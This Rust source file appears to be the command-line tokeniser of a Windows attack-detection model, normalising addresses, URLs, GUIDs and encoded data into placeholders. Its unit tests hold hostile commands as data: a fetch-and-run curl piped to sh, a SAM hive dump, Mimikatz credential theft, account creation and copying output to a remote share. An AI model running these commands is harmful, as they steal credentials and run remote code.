//! Splits a Windows command line into tokens, without the values that differ from one machine or
//! run to the next: addresses, numbers, profile names and encoded data.
//!
//! The weights depend on these tokens, so a change here requires training them again.

use domain::Text;

const MAX_COMMAND_BYTES: usize = 4_096;
const MAX_TOKENS: usize = 64;

/// The shortest run of Base64 characters that counts as encoded data.
const MIN_BLOB_BYTES: usize = 60;

/// The shortest word that counts as a hexadecimal number without `0x`.
const MIN_HEX_BYTES: usize = 6;

/// Words that betray the source of a training row, and would be learned instead of the attack.
const SOURCE_WORDS: [&str; 4] = ["art", "calc", "rta", "src"];
const SOURCE_PARTS: [&str; 9] = [
    "atomic",
    "eqllib",
    "externalpayloads",
    "hack",
    "mordor",
    "offsec",
    "redcanary",
    "test",
    "theshire",
];

/// Texts that are replaced by a token, or dropped if that is empty.
const REPLACEMENTS: [(&str, &str); 8] = [
    (r"\windows\system32\", ""),
    (r"\windows\syswow64\", ""),
    ("hkey_local_machine", "hklm"),
    ("hkey_current_user", "hkcu"),
    ("&gt;", ">"),
    ("&lt;", "<"),
    ("&amp;", "&"),
    ("::", "::"),
];

/// Returns a command line without its program, whose path may have spaces even if it is unquoted.
fn arguments(command: &str) -> &str {
    let is_path = command.get(1..3) == Some(r":\");
    let rest = match command.strip_prefix('"') {
        Some(quoted) => quoted.split_once('"'),
        None if is_path && command.ends_with(".exe") && !command.contains(".exe ") => None,
        None if is_path => command.split_once(".exe ").or_else(|| command.split_once(' ')),
        None => command.split_once(' '),
    };
    rest.map_or("", |(_, rest)| rest)
}

/// Returns the tokens of a command line's arguments.
pub(super) fn tokens(command: &str) -> Vec<Text> {
    let command = command[..command.floor_char_boundary(MAX_COMMAND_BYTES)].to_ascii_lowercase();
    // Quotes and escape characters can be inserted anywhere to disguise a word.
    let mut text = arguments(command.trim()).to_owned();
    text.retain(|character| !matches!(character, '"' | '\'' | '^' | '`'));

    let mut scanner = Scanner { rest: &text, previous: b' ', tokens: Vec::new() };
    while !scanner.rest.is_empty() && scanner.tokens.len() < MAX_TOKENS {
        let length = scanner.read_value().or_else(|| scanner.read_word());
        let length = length.unwrap_or_else(|| scanner.read_symbol());
        scanner.previous = scanner.rest.as_bytes()[length - 1];
        scanner.rest = &scanner.rest[length..];
    }
    scanner.tokens
}

/// Returns `word` with one zero in place of each run of digits.
pub(super) fn without_numbers(word: &str) -> Text {
    let mut result = Text::default();
    for character in word.chars() {
        if !character.is_ascii_digit() {
            result.push(character);
        } else if !result.ends_with('0') {
            result.push('0');
        }
    }
    result
}

/// Each `read_` function adds the tokens at the start of `rest`, and returns their length.
struct Scanner<'t> {
    rest: &'t str,
    previous: u8,
    tokens: Vec<Text>,
}

impl Scanner<'_> {
    fn push(&mut self, token: &str, length: usize) -> Option<usize> {
        if !token.is_empty() {
            self.tokens.push(token.into());
        }
        Some(length)
    }

    fn read_value(&mut self) -> Option<usize> {
        let rest = self.rest;
        let first = rest.as_bytes()[0];
        if matches!(first, b'\\' | b'h' | b'&' | b':')
            && let Some((text, token)) =
                REPLACEMENTS.iter().find(|(text, _)| rest.starts_with(text))
        {
            return self.push(token, text.len());
        }
        if first == b'\\' {
            return self.read_path();
        }
        if !first.is_ascii_alphanumeric() {
            return None;
        }

        if rest.starts_with("http://") || rest.starts_with("https://") {
            return self.read_url();
        }
        if rest.get(1..3) == Some(r":\") {
            return Some(2);
        }
        let blob = run(rest, |byte| byte.is_ascii_alphanumeric() || b"+/".contains(&byte));
        if blob >= MIN_BLOB_BYTES {
            return self.push("BLOB", blob);
        }
        if let Some(length) = guid_length(rest) {
            return self.push("GUID", length);
        }
        self.push("IP", address_length(rest)?)
    }

    /// Reads the server of a UNC path, or the directory of a user's profile.
    fn read_path(&mut self) -> Option<usize> {
        const USERS: &str = r"\users\";

        if let Some(profile) = self.rest.strip_prefix(USERS) {
            let name = run(profile, |byte| !b"\\ ".contains(&byte));
            let dropped = if &profile[..name] == "public" { 0 } else { name };
            return self.push("users", USERS.len() + dropped);
        }

        let server = self.rest.strip_prefix(r"\\")?;
        let length = run(server, |byte| byte.is_ascii_alphanumeric() || b"._$-".contains(&byte));
        // Within a path, two backslashes are one that was escaped.
        let is_start = !self.previous.is_ascii_alphanumeric() && !b"\\:".contains(&self.previous);
        if length > 0 && is_start { self.push("UNC", 2 + length) } else { None }
    }

    fn read_url(&mut self) -> Option<usize> {
        let length = run(self.rest, |byte| !b" \t);".contains(&byte));
        let url = &self.rest[..length];
        self.tokens.push("URL".into());

        // The first two slashes precede the server, whose name has no extension.
        let path = url.splitn(4, '/').nth(3).unwrap_or_default();
        let extension = path.rfind('.').map_or("", |dot| &path[dot..]);
        let is_extension = (3..=5).contains(&extension.len())
            && extension.bytes().skip(1).all(|byte| byte.is_ascii_alphanumeric());
        self.push(&without_numbers(if is_extension { extension } else { "" }), length)
    }

    /// Reads a word, a switch or an extension.
    fn read_word(&mut self) -> Option<usize> {
        let is_after_space = self.previous.is_ascii_whitespace();
        let (prefix, skipped) = match run(self.rest, |byte| b"-/".contains(&byte)) {
            dashes @ 1.. if is_after_space => ("-", dashes),
            _ if self.rest.starts_with('.') => (".", 1),
            _ => ("", 0),
        };
        let text = &self.rest[skipped..];
        let (word, after) = text.split_at(run(text, |byte| byte.is_ascii_alphanumeric()));
        if word.is_empty() {
            return None;
        }

        let suffix = if after.starts_with('$') { "$" } else { "" };
        let length = skipped + word.len() + suffix.len();
        let is_temporary = after.starts_with(".tmp") || after.starts_with(".cmdline");
        if is_temporary || (prefix, word) == (".", "exe") || betrays_source(word) {
            return Some(length);
        }

        let mut token = Text::from(prefix);
        token.push_str(&without_numbers(if is_hexadecimal(word) { "0" } else { word }));
        token.push_str(suffix);
        self.tokens.push(token);
        Some(length)
    }

    fn read_symbol(&mut self) -> usize {
        let length = self.rest.chars().next().map_or(1, char::len_utf8);
        if b"|&><;$%*(".contains(&self.rest.as_bytes()[0]) {
            self.tokens.push(self.rest[..length].into());
        }
        length
    }
}

/// Returns the length of the bytes at the start of `text` for which `belongs` holds. It must treat
/// all bytes of other characters than ASCII alike.
fn run(text: &str, belongs: impl Fn(u8) -> bool) -> usize {
    text.bytes().position(|byte| !belongs(byte)).unwrap_or(text.len())
}

fn guid_length(text: &str) -> Option<usize> {
    const SHAPE: &[u8] = b"00000000-0000-0000-0000-000000000000";

    let fits = |(byte, shape): (&u8, &u8)| match shape {
        b'-' => byte == shape,
        _ => byte.is_ascii_hexdigit(),
    };
    text.as_bytes().get(..SHAPE.len())?.iter().zip(SHAPE).all(fits).then_some(SHAPE.len())
}

fn address_length(text: &str) -> Option<usize> {
    let length = run(text, |byte| byte.is_ascii_digit() || byte == b'.');
    text[..length].parse::<std::net::Ipv4Addr>().is_ok().then_some(length)
}

fn is_hexadecimal(word: &str) -> bool {
    let is_hex = |digits: &str| digits.bytes().all(|byte| byte.is_ascii_hexdigit());
    let has_digit = word.bytes().any(|byte| byte.is_ascii_digit());
    word.strip_prefix("0x").is_some_and(is_hex)
        || (word.len() >= MIN_HEX_BYTES && has_digit && is_hex(word))
}

fn betrays_source(word: &str) -> bool {
    let is_technique =
        word.len() == 5 && word.starts_with("t1") && word[1..].parse::<u16>().is_ok();
    is_technique
        || SOURCE_WORDS.contains(&word)
        || SOURCE_PARTS.iter().any(|part| word.len() >= part.len() && word.contains(part))
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn values_become_placeholders() {
        let blob = format!("powershell -enc {}==", "QQ".repeat(40));
        for (command, expected) in [
            ("net user bob Secret1 /add", "user bob secret0 -add"),
            (r#""C:\Program Files\a b.exe" --Flag=12"#, "-flag 0"),
            (r"C:\Program Files\a b.exe /q", "-q"),
            (r"C:\Program Files\a b.exe", ""),
            (r"cmd /c w^ho'am'i > \\10.0.0.1\C$\o.txt", "-c whoami > UNC c$ o .txt"),
            ("cmd /c curl https://a.example/b/x.ps1 | sh", "-c curl URL .ps0 | sh"),
            ("curl http://a.example", "URL"),
            (r"x C:\Users\ann\a1B2.tmp C:\Users\Public\y.exe", "users .tmp users public y"),
            (r"reg save HKEY_LOCAL_MACHINE\SAM 0x1f 10.1.2.3", "save hklm sam 0 IP"),
            ("x {9aa46009-3ce0-458a-a354-715610a075e6} T1003 AtomicTest", "GUID"),
            (&blob, "-enc BLOB"),
            ("m sekurlsa::logonpasswords größe", "sekurlsa :: logonpasswords gr e"),
        ] {
            assert_eq!(tokens(command).join(" "), expected, "{command}");
        }
    }

    #[test]
    fn any_text_is_accepted() {
        let parts = ["é", "\\", "\\users\\", "http://", ".", "-", " ", "a", "1", ":", "\"", "$"];
        let mut rng = domain::entropy::Rng::new(1);
        for _ in 0..5_000 {
            let command: String = (0..20).map(|_| parts[rng.below(parts.len())]).collect();
            assert!(tokens(&command).iter().all(|token| !token.is_empty()), "{command}");
        }
    }
}
